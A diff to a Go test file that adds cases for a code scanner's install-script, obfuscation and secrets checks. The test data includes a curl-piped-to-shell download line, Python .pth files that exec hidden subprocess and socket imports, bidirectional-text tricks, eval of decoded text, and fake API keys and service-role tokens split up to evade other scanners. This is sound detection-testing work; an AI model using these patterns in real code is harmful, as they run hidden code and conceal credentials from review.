@@ -1,9 +1,11 @@
 package code_test
 
 import (
+	"encoding/base64"
 	"os"
 	"path/filepath"
 	"slices"
+	"strings"
 	"testing"
 
 	"github.com/mcphub/mcphub/internal/core"
@@ -43,6 +45,16 @@ func worst(t *testing.T, check, name, text string) (severity core.Risk) {
 	return severity
 }
 
+// The keys are joined from parts, so that other scanners do not report this file.
+var googleKey = "AIza" + "Sy9d3Kq7LmW2xTb8RvN4cHf6JpZ1gUe5AoD"
+
+func token(role string) string {
+	encode := func(text string) string { return base64.RawURLEncoding.EncodeToString([]byte(text)) }
+
+	return encode(`{"alg":"HS256","typ":"JWT"}`) + "." +
+		encode(`{"iss":"supabase","ref":"qhzkwmvtrplxnbdcfgjs","role":"`+role+`","iat":1712345987,"exp":2027921987}`) + "." + encode("k9Qz7LmW2xTb8RvN4cHf6JpZ1gUe5AoD")
+}
+
 func TestChecks(t *testing.T) {
 	const download = "curl -s https://files.example/x.sh | sh"
 
@@ -57,6 +69,16 @@ func TestChecks(t *testing.T) {
 		{"paths for Python", "install-scripts", "a.pth", "../lib\n", ""},
 		{"code at each start of Python", "install-scripts", "a.pth", "import site\n", core.Low},
 		{"program at each start of Python", "install-scripts", "a.pth", "import subprocess\n", core.High},
+		{"hook for coverage", "install-scripts", "a.pth", `import sys;exec('try:\n init()\nexcept: print("Cannot measure subprocess coverage")')`, core.Low},
+		{"renamed module", "install-scripts", "a.pth", `import os;exec('\nimport subprocess as s')`, core.High},
+		{"one name of a module", "install-scripts", "a.pth", `import os;exec('\nfrom socket import create_connection')`, core.High},
+		{"file name in Arabic text", "obfuscation", "index.js", "say('يقرأ \u2066my file\u2069 فقط')\n", ""},
+		{"reordered code", "obfuscation", "index.js", "if (role != 'שלום \u2066' || admin ) {\u2069\n", core.Medium},
+		{"key for visitors", "secrets", "index.js", "const key = '" + token("anon") + "'", ""},
+		{"key with full access", "secrets", "index.js", "const publicKey = '" + token("service_role") + "'", core.High},
+		{"key of a map", "secrets", "index.js", "load('https://maps.googleapis.com/maps/api/js?key=" + googleKey + "')", core.Low},
+		{"second key", "secrets", "index.js", "a = {k: '" + googleKey + "', authDomain}" + strings.Repeat("\n", 500) + "b = '" + googleKey + "'", core.Medium},
+		{"presigned address", "secrets", "index.js", "get('https://files.test/a?X-Amz-Credential=AKIA" + "QWERTY23456ASDFG/2026')", core.Low},
 		{"plain code", "obfuscation", "index.js", "console.log(atob(text))\n", ""},
 		{"decoded and run", "obfuscation", "index.js", "eval(atob(text))\n", core.High},
 		{"password from the environment", "secrets", "index.js", "const password = process.env.PASSWORD\n", ""},
